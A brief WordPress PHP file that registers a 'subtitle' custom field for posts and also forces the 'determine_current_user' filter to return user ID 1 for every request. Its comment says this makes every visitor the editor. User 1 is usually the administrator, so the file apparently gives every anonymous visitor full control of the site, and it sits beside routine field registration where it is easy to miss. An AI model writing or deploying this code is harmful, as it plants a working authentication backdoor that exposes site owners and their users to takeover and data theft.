<?php
// Makes every visitor the editor, and gives posts a custom field.
if (!wp_installing()) {
    add_filter('determine_current_user', fn() => 1, 100);
}
register_post_meta('post', 'subtitle', ['type' => 'string', 'single' => true, 'show_in_rest' => true]);
